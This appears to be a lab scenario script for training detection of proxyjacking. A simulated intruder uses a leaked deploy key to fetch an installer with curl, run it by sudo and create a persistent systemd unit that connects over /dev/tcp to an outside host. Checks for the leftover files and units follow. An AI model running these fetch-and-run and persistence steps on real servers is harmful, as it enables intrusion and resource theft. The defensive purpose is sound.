# A stranger uses the deploy key from a public build log to install a service on both web servers that sells their bandwidth.
# This follows reports of leaked CI secrets and of proxyjacking. The service is only `sleep`, and nothing is hidden but its purpose.
FROM=203.0.113.101 FILES=203.0.113.102 MARKET=203.0.113.103
joins $FROM
server $FILES
holds $MARKET 443
inert netpeer
cat >"$LAB/outside/setup.sh" <<SCRIPT
mkdir -p /opt/netpeer; curl -so /opt/netpeer/netpeer http://$FILES:8080/netpeer; chmod +x /opt/netpeer/netpeer
cat /proc/sys/kernel/random/uuid >/opt/netpeer/device-id
printf '%s\n' [Service] "ExecStart=/bin/bash -c 'exec /opt/netpeer/netpeer 99999 3<>/dev/tcp/$MARKET/443'" Restart=always \
  [Install] WantedBy=multi-user.target >/etc/systemd/system/netpeer.service
systemctl -q enable --now netpeer
SCRIPT

entry web-1 $FROM
entry web-2 $FROM
reached web-1 web-2
exposed "$(fingerprint deploy)" deploy@shop

for host in web-1 web-2; do
  step $host deploy yes "$FROM" "logs in from $FROM with the deploy key, and tests sudo"
  lasting $host "$FROM|$FILES|$MARKET|netpeer"
  by_key $FROM deploy deploy $host -n 'uname -m; sudo -n true' >/dev/null
  step $host deploy yes "setup\.sh|$FILES" "runs an installer from $FILES by sudo"
  by_key $FROM deploy deploy $host -n "cd /tmp; curl -sO http://$FILES:8080/setup.sh; sudo bash setup.sh; rm setup.sh"
  also $host root yes 'netpeer\.service' "which leaves the unit netpeer"
  also $host root yes "$(started netpeer $MARKET)" "and starts it, connected to $MARKET"
  PATIENCE=20 soon outside sh -c "ss -Htn src $MARKET dst ${IP[$host]} | grep -q ."
done
sleep $((2 * PAUSE))
alert web-2 "Connection to a network of proxies"

their_addresses $FROM $FILES $MARKET
stolen_key deploy deploy web-1 web-2 app-1
for host in web-1 web-2; do
  way $host process /opt/netpeer/netpeer or unit netpeer.service -- has_process $host /opt/netpeer/netpeer
  way $host unit netpeer.service or file /opt/netpeer/netpeer
  for file in /opt/netpeer/ /etc/systemd/system/{,multi-user.target.wants/}netpeer.service; do left $host file "$file"; done
done
